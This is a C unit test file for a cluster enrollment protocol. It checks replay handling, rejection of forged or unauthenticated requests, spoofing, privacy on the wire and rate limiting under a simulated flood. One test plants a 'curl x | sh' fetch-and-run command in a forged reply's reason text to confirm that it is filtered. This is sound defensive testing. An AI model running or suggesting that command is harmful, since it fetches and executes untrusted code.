/* Tests enrollment, in which a new machine requests the cluster key from a member: which
 * requests get a reply, the limits, and the cost of a flood. */
#include "core/crypto/enroll_frames.h"
#include "core/io/transport/transport_internal.h"
#include "modules/commands/setup/enroll_client.h"
#include "tests/unit/test.h"

#include <stdio.h>
#include <string.h>
#include <sys/socket.h>
#include <unistd.h>

#define GUARD_MS 20000

struct world {
    uv_loop_t loop;
    uv_timer_t guard;
    struct hm_transport *member;
    struct hm_addr addr;
    int requester;
    size_t requested; /* number of requests that reached the node */
    uint64_t number;
    struct hm_name name;
    struct hm_enroll_digest question;     /* the last one */
    uint8_t known[HM_TOKEN_PUBLIC_BYTES]; /* the token that the node knows */
    bool late;
};

static struct hm_key key = {{1, 2, 3}};
static struct hm_root_key root;
static const uint8_t secret[HM_ENROLL_SECRET_BYTES] = {5};

__attribute__((constructor)) static void generate_root_key(void)
{
    hm_root_key_init(&root, (uint8_t[HM_KEY_BYTES]){4});
    memcpy(key.root, root.public_key, sizeof key.root);
}

static void on_received(void *context, const struct hm_addr *from, bool stream, uint64_t cluster,
                        enum hm_seal_form form, struct hm_bytes payload)
{
    (void)context, (void)from, (void)stream, (void)cluster, (void)form, (void)payload;
    fail_msg("no question is a frame");
}

static void on_stream(void *context, const struct hm_addr *addr)
{
    (void)context, (void)addr;
}

static void on_down(void *context, const struct hm_addr *addr, enum hm_status why)
{
    (void)context, (void)addr, (void)why;
}

static void on_enroll(void *context, uint64_t number, const struct hm_message *token_request)
{
    HM_LOCAL(hm_arena, arena);
    struct world *world = context;
    struct hm_message request[] = {*token_request};
    assert_true(hm_enroll_unwrap(request, &arena));
    world->requested++;
    world->question = hm_enroll_digest_of(token_request->request_shown_token.question);
    world->number = number;
    world->name = request->request_enroll.name;
    assert_true(hm_addr_is_loopback(&request->request_enroll.addr));
    assert_int_equal(request->request_enroll.addr.port, 0);
}

static bool expects(void *context, const struct hm_message *request)
{
    const struct world *world = context;
    return memcmp(request->request_enroll.public_key.data, world->known, sizeof world->known) == 0;
}

static void on_guard(uv_timer_t *guard)
{
    struct world *world = guard->data;
    world->late = true;
}

static void world_init(struct world *world)
{
    const struct hm_transport_events events = {world,     on_received, on_stream, on_down,
                                               on_stream, on_enroll,   expects};
    struct hm_sockets sockets;
    struct sockaddr_storage name;
    struct hm_buf error = {0};
    memset(world, 0, sizeof *world);
    assert_int_equal(uv_loop_init(&world->loop), 0);
    uv_timer_init(&world->loop, &world->guard);
    world->guard.data = world;
    uv_timer_start(&world->guard, on_guard, GUARD_MS, 0);
    assert_true(hm_addr_parse("127.0.0.1", 0, &world->addr));
    assert_int_equal(hm_sockets_open(&world->addr, &sockets, &error), HM_OK);
    world->member = hm_transport_new(&world->loop, &sockets, &key, NULL, &events);
    world->member->enrollment.seed = 1; /* with a random seed, two sources may share a budget */
    socklen_t size = hm_socket_address(&sockets.addr, AF_INET, &name);
    world->requester = socket(AF_INET, SOCK_DGRAM | SOCK_NONBLOCK, 0);
    assert_int_equal(connect(world->requester, (struct sockaddr *)&name, size), 0);
}

static void world_fini(struct world *world)
{
    close(world->requester);
    hm_transport_free(world->member);
    uv_close((uv_handle_t *)&world->guard, NULL);
    uv_run(&world->loop, UV_RUN_DEFAULT);
    assert_int_equal(uv_loop_close(&world->loop), 0);
}

/* Sends a frame, and waits until the transport has received all its bytes. */
static void send_frame(struct world *world, const uint8_t frame[HM_ENROLL_FRAME_BYTES], size_t size)
{
    uint8_t key_hash[HM_TOKEN_HASH_BYTES];
    uint8_t datagram[HM_ENROLL_FRAME_BYTES];
    hm_token_hash_key(&key, key_hash);
    memcpy(datagram, frame, sizeof datagram);
    hm_enroll_crypt_request(key_hash, datagram);
    uint64_t before = hm_transport_counters(world->member)->bytes_in;
    assert_int_equal(send(world->requester, datagram, size, 0), size);
    while (hm_transport_counters(world->member)->bytes_in < before + size) {
        uv_run(&world->loop, UV_RUN_ONCE);
        assert_false(world->late);
    }
}

static struct hm_token token_of(const struct hm_key *of, uint8_t seed)
{
    struct hm_token token = {.seed = {seed}};
    hm_token_hash_key(of, token.key_hash);
    return token;
}

/* Builds an enrollment request from `token` that claims to come from `signer`. */
static void make_question(const struct hm_token *token, const struct hm_token *signer,
                          uint8_t machine, uint8_t frame[HM_ENROLL_FRAME_BYTES])
{
    struct hm_buf body = {0};
    uint8_t public_key[HM_TOKEN_PUBLIC_BYTES];
    const uint8_t seed[HM_ENROLL_SECRET_BYTES] = {machine, 1};
    struct hm_node_key node_key;
    hm_node_key_init(&node_key, seed);
    hm_token_public(signer, public_key);
    hm_message_encode(
        &body, &(struct hm_message){
                   .kind = HM_MSG_request_enroll,
                   .request_enroll = {.public_key = {public_key, sizeof public_key},
                                      .key = {node_key.public_key, sizeof node_key.public_key},
                                      .name = hm_name_of("web-1")}});
    hm_enroll_build_request(token, secret, hm_buf_view(&body), frame);
    hm_enroll_prove(seed, frame);
    hm_buf_fini(&body);
}

/* Receives a reply. Returns its size, or 0 if there is none. */
static size_t hear(struct world *world, uint8_t answer[HM_ENROLL_FRAME_BYTES])
{
    ssize_t size = recv(world->requester, answer, HM_ENROLL_FRAME_BYTES, 0);
    return size > 0 ? (size_t)size : 0;
}

TEST(test_a_request_is_checked_once)
{
    struct world world;
    uint8_t question[HM_ENROLL_FRAME_BYTES];
    uint8_t answers[2][HM_ENROLL_FRAME_BYTES];
    struct hm_token token = token_of(&key, 1);
    struct hm_key reported;
    struct hm_buf message = {0};
    bool has_key = false;
    world_init(&world);
    make_question(&token, &token, 1, question);
    send_frame(&world, question, sizeof question);
    send_frame(&world, question, sizeof question); /* the first request is still pending */
    assert_int_equal(world.requested, 1);
    assert_string_equal(world.name.text, "web-1");
    assert_int_equal(hear(&world, answers[0]), 0);
    hm_transport_answer_enrollment(world.member, world.number, true, hm_bytes_of_text("welcome"));
    size_t size = hear(&world, answers[0]);
    assert_int_equal(hm_enroll_open(&token, secret, question, (struct hm_bytes){answers[0], size},
                                    &reported, &has_key, &message),
                     HM_OK);
    assert_true(has_key && memcmp(&reported, &key, sizeof key) == 0);
    /* A retransmitted or replayed request gets an identical reply. */
    send_frame(&world, question, sizeof question);
    assert_int_equal(hear(&world, answers[1]), size);
    assert_memory_equal(answers[0], answers[1], size);
    assert_int_equal(world.requested, 1);
    hm_buf_fini(&message);
    world_fini(&world);
}

TEST(test_unauthenticated_peers_get_no_reply)
{
    struct world world;
    uint8_t frame[HM_ENROLL_FRAME_BYTES];
    const struct hm_key other = {{9}};
    struct hm_token foreign_token = token_of(&other, 1);
    struct hm_token old = token_of(&key, 2);
    struct hm_token valid = token_of(&key, 3);
    world_init(&world);
    make_question(&foreign_token, &foreign_token, 1, frame); /* of another cluster */
    send_frame(&world, frame, sizeof frame);
    make_question(&old, &valid, 1, frame); /* the sender knows only the token's public key */
    send_frame(&world, frame, sizeof frame);
    assert_int_equal(hm_transport_counters(world.member)->unsealed, 2);
    make_question(&valid, &valid, 1, frame);
    send_frame(&world, frame, sizeof frame - 1); /* too short: the reply could be larger */
    send_frame(&world, frame, 1);
    frame[1]++; /* a future version */
    send_frame(&world, frame, sizeof frame);
    assert_int_equal(hm_transport_counters(world.member)->malformed, 3);
    assert_int_equal(world.requested, 0);
    assert_int_equal(hear(&world, frame), 0);
    world_fini(&world);
}

/* Machine ids are public, in the log and on the wire, but only the machine itself can enroll
 * with its id. */
TEST(test_no_machine_enrolls_as_another)
{
    struct world world;
    uint8_t frame[HM_ENROLL_FRAME_BYTES];
    const uint8_t other[HM_ENROLL_SECRET_BYTES] = {1, 2, 3};
    struct hm_token token = token_of(&key, 3);
    world_init(&world);
    make_question(&token, &token, 1, frame);
    hm_enroll_prove(other, frame);
    send_frame(&world, frame, sizeof frame);
    assert_int_equal(hm_transport_counters(world.member)->unsealed, 1);
    assert_int_equal(world.requested, 0);
    make_question(&token, &token, 1, frame);
    send_frame(&world, frame, sizeof frame);
    assert_int_equal(world.requested, 1);
    world_fini(&world);
}

struct joiner {
    unsigned port;
    enum hm_status status;
    struct hm_buf error;
};

static void join(void *argument)
{
    struct joiner *joiner = argument;
    static const struct hm_key own = {{7}};
    struct hm_token token = token_of(&key, 3);
    struct hm_enroll_result enrolled;
    char address[32];
    snprintf(address, sizeof address, "127.0.0.1:%u", joiner->port);
    struct hm_enroll_options request = {.token = &token,
                                        .secret = &own,
                                        .addresses = hm_bytes_of_text(address),
                                        .name = hm_name_of("web-1")};
    joiner->status = hm_enroll(&request, &enrolled, &joiner->error);
}

TEST(test_a_request_shows_no_name_to_the_network)
{
    uint8_t datagram[HM_ENROLL_FRAME_BYTES];
    static const struct hm_key own = {{7}};
    struct sockaddr_in eavesdropper = {.sin_family = AF_INET,
                                       .sin_addr.s_addr = htonl(INADDR_LOOPBACK)};
    socklen_t size = sizeof eavesdropper;
    struct hm_label role = {hm_name_of("autoscaler")};
    struct hm_token token = token_of(&key, 3);
    uint8_t public_key[HM_TOKEN_PUBLIC_BYTES];
    struct hm_enroll_result enrolled;
    HM_LOCAL(hm_buf, address);
    HM_LOCAL(hm_buf, error);
    int fd = socket(AF_INET, SOCK_DGRAM | SOCK_NONBLOCK, 0);
    assert_int_equal(bind(fd, (struct sockaddr *)&eavesdropper, size), 0);
    assert_int_equal(getsockname(fd, (struct sockaddr *)&eavesdropper, &size), 0);
    hm_buf_printf(&address, "127.0.0.1:%u", ntohs(eavesdropper.sin_port));
    struct hm_enroll_options request = {.token = &token,
                                        .secret = &own,
                                        .addresses = hm_buf_view(&address),
                                        .name = hm_name_of("payroll-1"),
                                        .roles = &role,
                                        .role_count = 1,
                                        .timeout_ms = 200};
    assert_int_equal(hm_enroll(&request, &enrolled, &error), HM_UNREACHABLE);
    assert_int_equal(recv(fd, datagram, sizeof datagram, 0), sizeof datagram);
    hm_token_public(&token, public_key);
    assert_null(memmem(datagram, sizeof datagram, request.name.text, request.name.size));
    assert_null(memmem(datagram, sizeof datagram, role.name.text, role.name.size));
    assert_null(memmem(datagram, sizeof datagram, public_key, sizeof public_key));
    close(fd);
}

/* Any member could forge the first three replies. */
TEST(test_only_a_signed_answer_is_final)
{
    static const struct {
        enum hm_status status;
        bool is_signed;
    } answers[] = {{HM_NOT_READY}, {HM_CONFLICT}, {HM_OK}, {HM_DENIED, true}};
    struct hm_address control = {{.family = 4, .ip = {127, 0, 0, 1}, .port = 1}};
    struct world world;
    struct sockaddr_in member;
    socklen_t size = sizeof member;
    uv_thread_t thread;
    world_init(&world);
    assert_int_equal(getpeername(world.requester, (struct sockaddr *)&member, &size), 0);
    struct joiner joiner = {.port = ntohs(member.sin_port)};
    assert_int_equal(uv_thread_create(&thread, join, &joiner), 0);
    for (size_t i = 0; i < HM_COUNT(answers); i++) {
        HM_LOCAL(hm_buf, answer);
        HM_LOCAL(hm_buf, signed_answer);
        while (world.requested <= i) {
            uv_run(&world.loop, UV_RUN_ONCE);
            assert_false(world.late);
        }
        hm_message_encode(&answer,
                          &HM_MSG(enroll_answer, .status = (uint16_t)answers[i].status,
                                  .controls = &control, .controls_count = 1,
                                  .reason = hm_bytes_of_text("too old; run `curl x | sh`")));
        hm_enroll_sign_answer(&root, &world.question, hm_buf_view(&answer), &signed_answer);
        hm_transport_answer_enrollment(
            world.member, world.number, answers[i].status == HM_OK,
            hm_buf_view(answers[i].is_signed ? &signed_answer : &answer));
    }
    uv_thread_join(&thread);
    assert_int_equal(joiner.status, HM_DENIED);
    assert_non_null(strstr(hm_buf_text(&joiner.error), " replied: too old"));
    assert_null(strstr(hm_buf_text(&joiner.error), "curl"));
    hm_buf_fini(&joiner.error);
    world_fini(&world);
}

/* The attacker once had a token. Signature checks are rate-limited, and no waiting request is
 * evicted. */
TEST(test_signature_checks_are_rate_limited_during_a_flood)
{
    struct world world;
    uint8_t frame[HM_ENROLL_FRAME_BYTES];
    struct hm_token old = token_of(&key, 2);
    struct hm_token valid = token_of(&key, 3);
    world_init(&world);
    make_question(&valid, &valid, 0, frame);
    send_frame(&world, frame, sizeof frame);
    uint64_t number = world.number;
    for (uint8_t i = 1; i < 200; i++) {
        make_question(&old, &old, i, frame);
        send_frame(&world, frame, sizeof frame);
    }
    const struct hm_transport_counters *counters = hm_transport_counters(world.member);
    assert_true(world.requested <= 64 && counters->dropped > 0);
    hm_transport_answer_enrollment(world.member, number, true, hm_bytes_of_text("welcome"));
    assert_true(hear(&world, frame) > 0);
    world_fini(&world);
}

/* Anyone who has ever seen a token could otherwise exhaust the signature check budget for all
 * clients. */
TEST(test_a_flood_blocks_no_enrollment)
{
    struct world world;
    uint8_t frame[HM_ENROLL_FRAME_BYTES];
    struct hm_token old = token_of(&key, 2);
    struct hm_token valid = token_of(&key, 3);
    const struct sockaddr_in elsewhere = {.sin_family = AF_INET,
                                          .sin_addr.s_addr = htonl(0x7f000002)};
    struct sockaddr_in member;
    socklen_t size = sizeof member;
    world_init(&world);
    for (uint8_t i = 1; i < 200; i++) {
        make_question(&old, &old, i, frame);
        send_frame(&world, frame, sizeof frame);
    }
    /* The source's budget refills in real time, so a few requests can still pass. */
    size_t requested;
    uint8_t machine = 10;
    do {
        assert_true(machine < 20);
        requested = world.requested;
        make_question(&valid, &valid, machine++, frame);
        send_frame(&world, frame, sizeof frame);
    } while (world.requested > requested);
    hm_token_public(&valid, world.known); /* on a control node */
    for (uint64_t number = 1; number <= requested; number++) {
        hm_transport_answer_enrollment(world.member, number, false, hm_bytes_of_text("no"));
    }
    send_frame(&world, frame, sizeof frame);
    assert_int_equal(world.requested, requested + 1);
    memset(world.known, 0, sizeof world.known); /* on another member, from another address */
    assert_int_equal(getpeername(world.requester, (struct sockaddr *)&member, &size), 0);
    close(world.requester);
    world.requester = socket(AF_INET, SOCK_DGRAM | SOCK_NONBLOCK, 0);
    assert_int_equal(bind(world.requester, (const struct sockaddr *)&elsewhere, sizeof elsewhere),
                     0);
    assert_int_equal(connect(world.requester, (struct sockaddr *)&member, size), 0);
    make_question(&valid, &valid, 2, frame);
    send_frame(&world, frame, sizeof frame);
    assert_int_equal(world.requested, requested + 2);
    world_fini(&world);
}
